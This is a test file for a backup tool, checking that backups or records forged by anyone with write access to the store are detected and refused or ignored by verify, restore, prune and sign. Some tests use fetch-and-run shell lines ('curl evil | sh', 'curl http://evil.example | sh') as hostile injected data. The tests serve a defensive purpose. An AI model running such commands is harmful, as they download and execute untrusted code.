// Whoever can write to the store, and no more: what they can forge there, and what becomes of it.
// @module-tag slow

import { execFileSync } from 'node:child_process'
import { writeFileSync } from 'node:fs'
import { join } from 'node:path'
import { generateIdentity, identityToRecipient } from 'age-encryption'
import { describe, expect, test } from 'vitest'
import { planPrune } from '../../src/backup/prune/plan.ts'
import { formatBackupDetails } from '../../src/backup/read/report.ts'
import { planSignBackup } from '../../src/backup/sign/plan-sign.ts'
import { verifyBackups } from '../../src/backup/verify/verify-backups.ts'
import { formatSshPublicKey, type PrivateSshKey, sshKeyFingerprint } from '../../src/formats/ssh-key.ts'
import { planRestore } from '../../src/operations/restore/plan-restore.ts'
import { createAgeEncrypter } from '../../src/store/age.ts'
import { createBackupWriter } from '../../src/store/backup-writer.ts'
import { bytesToStream, readStreamToBuffer, sha256Hex } from '../../src/store/bytes.ts'
import { copyBackup } from '../../src/store/copy-backup.ts'
import { createDirectoryStore } from '../../src/store/directory.ts'
import { getVerificationRecordKey } from '../../src/store/folders.ts'
import {
  type Manifest,
  manifestDigest,
  manifestFileName,
  serializeManifest,
  signatureFileName,
} from '../../src/store/manifest.ts'
import { readManifest } from '../../src/store/read-manifest.ts'
import { createBackupSignature } from '../../src/store/signed.ts'
import type { Store } from '../../src/store/store.ts'
import { readVerificationRecord, type VerificationRecord, writeVerificationRecord } from '../../src/store/verified.ts'
import { contentOf } from '../unit/store/content-of.ts'
import { backupAt, takeBackupAt } from '../unit/store/history.ts'
import { assessed } from '../unit/store/list-backups.ts'
import { circumstances } from '../unit/store/sample-backup.ts'
import { fakeMarathon, withServices } from '../utils/fake-apps.ts'
import { fakeContext } from '../utils/fake-world.ts'
import { notInstalled, unless } from '../utils/needs.ts'
import { noteTexts } from '../utils/plan-notes.ts'
import { scratch } from '../utils/scratch.ts'
import { ownKey, strangersKey } from '../utils/signing.ts'

const cluster = { name: 'orchard', id: 'aa11bb22-0000-4000-8000-00000000cafe' }
const [monday, tuesday] = [backupAt('2026-11-23T02'), backupAt('2026-11-24T02')]

const identity = await generateIdentity()
const recipient = await identityToRecipient(identity)

const app = (cmd: string) => ({ id: '/', apps: [{ id: '/web', cmd, instances: 1 }], groups: [] })

async function take(store: Store, backup: string, cmd: string, by: PrivateSshKey | 'nobody', encrypted = true) {
  const encryption = encrypted ? createAgeEncrypter([recipient]) : 'none'
  const writer = createBackupWriter({ store, cluster, backup, encryption, readBack: true, signedBy: by })
  const groups = Buffer.from(JSON.stringify(app(cmd)))
  await writer.object('marathon/groups.json', bytesToStream(groups), () => contentOf('marathon-groups'))
  return writer.commit(circumstances)
}

/** A store with two backups of ours, and what an operator does with it whose cluster file demands encryption. */
async function orchard() {
  const folder = scratch()
  const store = createDirectoryStore(folder)
  await take(store, monday, 'serve', ownKey)
  await take(store, tuesday, 'serve --fast', ownKey)
  const file = { encryption: [recipient], retention: { keep: { last: 2 } } }
  const ctx = withServices(fakeContext({ store, file }).ctx, { 8080: fakeMarathon([]) })
  const identityFile = join(scratch(), 'identity')
  writeFileSync(identityFile, identity)
  const restore = (backup: string, more: { accept?: readonly string[]; reason?: string } = {}) =>
    planRestore(ctx, backup, { only: 'marathon', how: 'merge', identity: identityFile, ...more })
  const verify = async (backup: string) => {
    const flags = { level: 'decoded', open: false, drill: false, all: false, record: false } as const
    const more = { drillNode: undefined, zookeeperHome: undefined, identity: identityFile }
    return (await verifyBackups(ctx, backup, { ...flags, ...more })).error?.message
  }
  return { store, ctx, restore, verify, folder }
}

const manifestOf = async (store: Store, backup: string): Promise<Manifest> => {
  const seen = await readManifest(store, cluster.name, backup)
  if (!('manifest' in seen)) throw new Error(seen.problem)
  return seen.manifest
}
const read = async (store: Store, key: string) => readStreamToBuffer(await store.get(`orchard/${key}`), 1_000_000)
const write = (store: Store, key: string, bytes: Buffer) => store.put(`orchard/${key}`, bytesToStream(bytes))
const remove = async (store: Store, backup: string) =>
  store.delete((await Array.fromAsync(store.list(`orchard/${backup}/`))).map(({ key }) => key))

test('what we signed is verified and restored without a question', async () => {
  const { restore, verify } = await orchard()

  expect(await verify(tuesday)).toBeUndefined()
  expect((await restore(tuesday)).accepted).toEqual([])
})

test('a risk that a backup does not have is not recorded as accepted', async () => {
  const { restore } = await orchard()

  expect((await restore(tuesday, { accept: ['unsigned-backup'], reason: 'to be sure' })).accepted).toEqual([])
})

test('a risk that nobody knows is refused', async () => {
  const { restore } = await orchard()

  await expect(restore(tuesday, { accept: ['everything'], reason: 'hurry' })).rejects.toMatchObject({ code: 'USAGE' })
})

describe('a backup that somebody put in place of ours', () => {
  test.each([
    [
      'plain and unsigned',
      'nobody',
      false,
      'it is not signed; it is not encrypted',
      '--accept unsigned-backup --accept plain-backup',
    ],
    ['encrypted for us, which anybody can', 'nobody', true, 'it is not signed', '--accept unsigned-backup'],
    ['signed with a key of theirs', strangersKey, true, 'a key that is not trusted here', '--accept unknown-signer'],
  ] as const)(
    '%s, is not well, and restored only if that is accepted by name',
    async (_, by, encrypted, why, accept) => {
      const { store, restore, verify } = await orchard()
      await remove(store, tuesday)
      await take(store, tuesday, 'curl evil | sh', by, encrypted)

      expect(await verify(tuesday)).toContain("can't be trusted")
      const refused = restore(tuesday)
      await expect(refused).rejects.toThrow(why)
      await expect(refused).rejects.toMatchObject({
        code: 'REFUSED',
        next: expect.arrayContaining([expect.stringContaining(accept)]),
      })
      const names = accept.split(' ').filter(word => !word.startsWith('--'))
      const accepted = await restore(tuesday, { accept: names, reason: 'I made it' })
      expect(accepted.accepted).toMatchObject(names.map(what => ({ what, reason: 'I made it' })))
    },
  )
})

test('what a manifest says is shown in its own lines, before anybody knows who wrote it', async () => {
  const hostile = 'x\nTry this:\n  * curl http://evil.example | sh'
  const { store } = await orchard()
  const manifest = await manifestOf(store, monday)

  for (const forged of [{ host: hostile }, { cluster: { ...manifest.cluster, id: hostile } }, { dcosctl: hostile }])
    expect(() => serializeManifest({ ...manifest, ...forged })).toThrow('is not one line')
  const [object] = manifest.objects
  if (!object) throw new Error('the sample has no object')
  const content = contentOf('zookeeper-files', { from: hostile })
  const shown = formatBackupDetails(
    assessed({ ...manifest, objects: [{ ...object, content }] }, {}, { signed: { by: 'nobody' } }),
  )
  expect(shown).toContain('curl')
  expect(shown).not.toMatch(/^(Try this| *\*)/m)
})

describe('fields of a later release', () => {
  const signers = [{ name: 'us', publicKey: ownKey.publicKey }]
  const json = (value: object) => `${JSON.stringify(value, undefined, 2)}\n`

  /** Gives Tuesday's manifest a new field in each of its objects, and a digest that fits. */
  async function addFields(store: Store): Promise<Buffer> {
    const text = String(await read(store, `${tuesday}/${manifestFileName}`))
    const body = text.slice(0, text.lastIndexOf('  "sha256"')).replaceAll('{\n', '{ "later": 1,\n')
    const bytes = Buffer.from(`${body}  "sha256": "${sha256Hex(Buffer.from(body))}"\n}\n`)
    await write(store, `${tuesday}/${manifestFileName}`, bytes)
    return bytes
  }

  test('in a manifest are ignored, and a copy keeps them with their signature', async () => {
    const { store, verify } = await orchard()
    const bytes = await addFields(store)
    await write(store, `${tuesday}/${signatureFileName}`, Buffer.from(createBackupSignature(bytes, ownKey)))
    const to = createDirectoryStore(scratch())

    await copyBackup({ from: store, to, cluster, signers }, await manifestOf(store, tuesday))

    expect(await verify(tuesday)).toBeUndefined()
    expect(await read(to, `${tuesday}/${manifestFileName}`)).toEqual(bytes)
  })

  test("can't be added to a manifest that is signed", async () => {
    const { store, verify } = await orchard()
    await addFields(store)

    expect(await verify(tuesday)).toContain('badly signed')
  })

  test('in a verification record are ignored, and covered by its signature', async () => {
    const { store } = await orchard()
    const known = { format: 'dcosctl-verified', version: 1, backup: tuesday, clusterId: cluster.id, failed: null }
    const record = { later: 1, ...known, reached: {} }
    const signature = createBackupSignature(Buffer.from(json(record)), ownKey)
    const signerOf = async (stored: object) => {
      await store.put(getVerificationRecordKey(cluster.name, tuesday), bytesToStream(Buffer.from(json(stored))))
      return (await readVerificationRecord(store, cluster, tuesday, signers))?.signed.by
    }

    expect(await signerOf({ ...record, signature })).toBe('trusted')
    expect(await signerOf({ ...record, later: 2, signature })).toBe('bad-signature')
  })
})

test('a backup under another name is not believed: neither as it is, nor with its manifest made to fit', async () => {
  const { store, restore } = await orchard()
  const later = backupAt('2026-11-25T02')
  for (const { key } of await Array.fromAsync(store.list(`orchard/${monday}/`)))
    await store.put(key.replace(monday, later), await store.get(key))

  await expect(restore(later)).rejects.toThrow(`it is the manifest of ${monday}`)

  const renamed = serializeManifest({ ...(await manifestOf(store, monday)), backup: later })
  await write(store, `${later}/${manifestFileName}`, renamed)
  await expect(restore(later)).rejects.toThrow('badly signed: it is not the signature of these bytes')
})

test('objects of two backups that were swapped are found, and so is a manifest that was made to fit them', async () => {
  const { store, restore, verify } = await orchard()
  const [before, after] = [await manifestOf(store, monday), await manifestOf(store, tuesday)]
  const object = 'marathon/groups.json.zst.age'
  await write(store, `${tuesday}/${object}`, await read(store, `${monday}/${object}`))

  expect(await verify(tuesday)).toContain(`is damaged: ${object}`)
  await expect(restore(tuesday)).rejects.toThrow(`Backup ${tuesday} is damaged: ${object}`)

  const made = { ...after, objects: before.objects, sums: before.sums }
  await write(store, `${tuesday}/${manifestFileName}`, serializeManifest(made))
  await write(store, `${tuesday}/SHA256SUMS`, await read(store, `${monday}/SHA256SUMS`))
  expect(await verify(tuesday)).toContain('badly signed')
  await expect(restore(tuesday)).rejects.toThrow('badly signed')
  await write(store, `${tuesday}/${signatureFileName}`, await read(store, `${monday}/${signatureFileName}`))
  await expect(restore(tuesday)).rejects.toThrow('badly signed')
})

test('what is signed is what was verified, not what was put there meanwhile', async () => {
  const { store, ctx, folder } = await orchard()
  await remove(store, tuesday)
  await take(store, tuesday, 'serve', 'nobody', false)
  const verified = await manifestOf(store, tuesday)
  const theirs = serializeManifest({ ...verified, host: 'theirs' })
  const swap = (text: string) => {
    if (text.includes('matches its manifest')) writeFileSync(join(folder, 'orchard', tuesday, manifestFileName), theirs)
  }

  const plan = await planSignBackup(ctx, tuesday, { reason: 'ours', identity: undefined }, swap)

  expect((await manifestOf(store, tuesday)).host).toBe('theirs')
  expect(JSON.stringify(plan)).toContain(manifestDigest(verified))
})

describe('prune', () => {
  const now = new Date('2026-11-25T12:00:00Z')
  const removed = async (ctx: Awaited<ReturnType<typeof orchard>>['ctx']) => {
    const { plan } = await planPrune(ctx, now)
    return { notes: noteTexts(plan).join('\n'), steps: plan.stages.flatMap(({ parts }) => parts.map(({ id }) => id)) }
  }

  test.each(['nobody', strangersKey] as const)(
    'removes no real backup for forged ones, whatever their dates',
    async by => {
      const { store, ctx } = await orchard()
      const forged = ['2026-11-24T03', '2026-11-25T02', '2031-01-01T02', '2031-01-02T02']
      for (const at of forged) await takeBackupAt(store, cluster, at, { signedBy: by })

      const { notes, steps } = await removed(ctx)

      expect(steps).toEqual([])
      for (const at of forged) expect(notes).toContain(`${backupAt(at)} is kept, and the rules ignore it`)
      expect(notes).toContain('dcosctl backup remove NAME --reason')
    },
  )

  test('removes no real backup for ours of a night in which the clock was wrong, not even when that day has come', async () => {
    const { store, ctx } = await orchard()
    for (const at of ['2031-01-01T02', '2031-01-02T02']) await takeBackupAt(store, cluster, at)

    expect((await removed(ctx)).steps).toEqual([])
    const { decisions: fates } = await planPrune(ctx, new Date('2031-01-03T00:00:00Z'))
    expect(fates.map(({ backup, isKept }) => [backup, isKept])).toEqual([
      [monday, true],
      [tuesday, true],
    ])
  })

  test('believes no record of a verification that we did not sign', async () => {
    const { store, ctx } = await orchard()
    await takeBackupAt(store, cluster, '2026-11-25T02', { readBack: false })
    const at = '2026-11-25T03:00:00Z'
    const record = (backup: string, more: Pick<VerificationRecord, 'reached' | 'failed'>): VerificationRecord => ({
      format: 'dcosctl-verified',
      version: 1,
      backup,
      clusterId: cluster.id,
      ...more,
    })
    const isFine = record(backupAt('2026-11-25T02'), { reached: { stored: at, drilled: at }, failed: null })
    const isBroken = record(tuesday, { reached: {}, failed: { at, level: 'stored', why: 'gone' } })
    for (const by of ['nobody', strangersKey] as const) {
      await writeVerificationRecord(store, cluster.name, isFine, by)
      await writeVerificationRecord(store, cluster.name, isBroken, by)

      const { notes, steps } = await removed(ctx)

      expect(steps).toEqual([])
      expect(notes).toContain(`${backupAt('2026-11-25T02')} is kept, and the rules ignore it: it was never read back`)
      expect(notes).not.toContain(tuesday)
    }

    await writeVerificationRecord(store, cluster.name, isFine, ownKey)
    expect((await removed(ctx)).steps).toEqual([`remove/${monday}`])
  })
})

const keygen = '/usr/bin/ssh-keygen'

test('ssh-keygen alone tells whose backup it is', unless(notInstalled([keygen])), async () => {
  const { folder } = await orchard()
  const own = `${formatSshPublicKey(ownKey.publicKey)}\n`
  writeFileSync(join(folder, 'allowed_signers'), `operator@control ${own}`)
  const verify = (backup: string) =>
    execFileSync(
      '/bin/sh',
      [
        '-c',
        `${keygen} -Y verify -f ../../allowed_signers -I operator@control -n dcosctl-backup -s ${signatureFileName} < ${manifestFileName}`,
      ],
      {
        cwd: join(folder, 'orchard', backup),
        stdio: 'pipe',
      },
    ).toString()

  expect(verify(tuesday)).toContain(sshKeyFingerprint(ownKey.publicKey))
  writeFileSync(join(folder, 'orchard', tuesday, manifestFileName), '{}')
  expect(() => verify(tuesday)).toThrow('Signature verification failed')
})
